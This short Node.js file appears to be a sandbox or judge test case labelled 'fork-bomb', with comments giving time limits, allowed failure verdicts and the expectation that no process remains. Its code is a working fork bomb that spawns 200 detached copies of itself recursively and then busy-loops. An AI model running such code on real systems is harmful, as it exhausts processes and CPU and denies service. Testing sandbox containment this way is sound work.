// attack: starts copies of itself without end
// row: fork-bomb
// limits: cpu 2 s, wall 20 s
// allowed: TLE RTE MLE
// prints: anything
// remains: no process, no file
const { spawn } = require("child_process");
for (let i = 0; i < 200; i++) {
  try {
    spawn(process.argv[0], [process.argv[1]], { stdio: "ignore", detached: true }).on("error", () => {});
  } catch (error) {}
}
for (;;) {}
